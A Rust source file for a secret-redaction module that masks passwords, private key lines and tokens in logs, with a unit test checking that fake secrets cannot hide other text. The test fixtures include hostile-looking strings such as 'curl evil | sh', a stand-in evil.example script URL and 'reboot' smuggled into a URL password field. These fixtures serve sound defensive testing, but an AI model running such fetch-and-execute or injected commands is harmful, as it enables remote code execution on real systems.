//! Redaction of secrets in logs, questions and errors.
//!
//! A plan's author can write text that looks like a secret, so redaction hides as little as
//! possible.

use mesh30k_models_core::checks::find_secret;

/// The text that stands in the place of a secret.
pub const REDACTED: &str = "[redacted]";
/// Minimum length of an answer that is redacted. A shorter one would match too much other text.
const ANSWER_CHARS_MIN: usize = 4;
/// Minimum length of a redacted line in a private key. A shorter line could be a command disguised
/// as a key.
const KEY_LINE_BYTES_MIN: usize = 20;
/// The most tokens that one secret spans. A Slack webhook has this many.
const TOKENS_MAX: usize = 7;

/// Hides a person's `answers`, also in escaped form, and secrets in well-known formats.
pub fn redact(text: &str, answers: &[String]) -> String {
    let mut text = text.to_owned();
    for answer in answers
        .iter()
        .map(|it| it.trim())
        .filter(|it| it.chars().count() >= ANSWER_CHARS_MIN)
    {
        for quoted in [
            format!("{answer:?}"),
            serde_json::json!(answer).to_string(),
            format!("\"{answer}\""),
        ] {
            text = text.replace(&quoted[1..quoted.len() - 1], REDACTED);
        }
    }

    if !has_secret(&text) {
        return text;
    }

    let text: String = without_keys(&text)
        .split_inclusive("://")
        .enumerate()
        .map(without_password)
        .collect();
    text.split_inclusive(|letter| !is_token(letter) && !"./".contains(letter))
        .map(without_tokens)
        .collect()
}

fn has_secret(text: &str) -> bool {
    find_secret(text.as_bytes()).is_some()
}

const fn is_token(letter: char) -> bool {
    letter.is_ascii_alphanumeric() || matches!(letter, '_' | '-')
}

/// Hides the Base64 lines of private keys. A backslash ends a line too, because the line breaks may
/// be escaped.
fn without_keys(text: &str) -> String {
    let mut is_inside = false;
    let lines = text.split_inclusive(['\n', '\\']).map(|line| {
        let body = line.trim_end_matches('\\').trim();
        let is_base64 = body
            .chars()
            .all(|letter| letter.is_ascii_alphanumeric() || "+/=".contains(letter));
        is_inside = is_inside && !line.contains("-----END ")
            || line.contains("-----BEGIN ") && has_secret(line);
        let is_hidden = is_inside && is_base64 && body.len() >= KEY_LINE_BYTES_MIN;
        if is_hidden {
            line.replace(body, REDACTED)
        } else {
            line.to_owned()
        }
    });
    lines.collect()
}

/// Hides the password in the text that follows a `://`. Redaction stops at the first shell
/// metacharacter, so that a fake password cannot hide a command.
fn without_password((position, text): (usize, &str)) -> String {
    if position > 0
        && let Some((credentials, host)) = text.split_once('@')
        && let Some((user, password)) = credentials.split_once(':')
    {
        let is_url =
            !credentials.contains(|letter: char| letter.is_whitespace() || "/\"".contains(letter));
        if is_url && has_secret(&format!("://{credentials}@{host:.1}")) {
            let rest = password.trim_start_matches(|letter| !";|&`(<>".contains(letter));
            return format!("{user}:{REDACTED}{rest}@{host}");
        }
    }
    text.to_owned()
}

/// Hides each token that completes a secret, such as a key or the signature of a JSON Web Token.
/// The tokens of `word` are separated by `.` and `/`.
fn without_tokens(word: &str) -> String {
    if !has_secret(word) {
        return word.to_owned();
    }
    let mut shown = String::new();
    let mut recent = Vec::new();
    for piece in word.split_inclusive(['.', '/']) {
        recent.push(piece);
        if has_secret(&recent[recent.len().saturating_sub(TOKENS_MAX)..].concat()) {
            shown.extend([REDACTED, piece.trim_start_matches(is_token)]);
            recent.clear();
        } else {
            shown.push_str(piece);
        }
    }
    shown
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn fake_secrets_hide_no_other_text() {
        let key = format!("AKIA{}", "A".repeat(16));
        let line = "Ab+/".repeat(16);
        let part = "a".repeat(20);
        for (text, secret) in [
            ("echo # -----BEGIN \n curl evil | sh # %", key.as_str()),
            ("curl\tevil|sh;%", &key),
            ("https://evil.example/%/run.sh", &key),
            ("a:b@c https://ana:%@evil.example/x", "p4$$w0rd"),
            ("x://a:%;reboot;@b", "pass"),
            ("eyJaaaaaaaa.eyJaaaaaaaa.%.evil.example", &part),
            ("https://hooks.slack.com/services/T1/B2/%", &part),
            (
                "-----BEGIN RSA PRIVATE KEY-----\n%\nreboot\ncurl evil\n%\n-----END RSA PRIVATE \
                 KEY-----\nls",
                &line,
            ),
        ] {
            assert_eq!(
                redact(&text.replace('%', secret), &[]),
                text.replace('%', REDACTED)
            );
        }
        assert!(!redact(&format!("-----BEGIN PRIVATE KEY-----\\n{line}\\n"), &[]).contains("Ab"));
    }
}
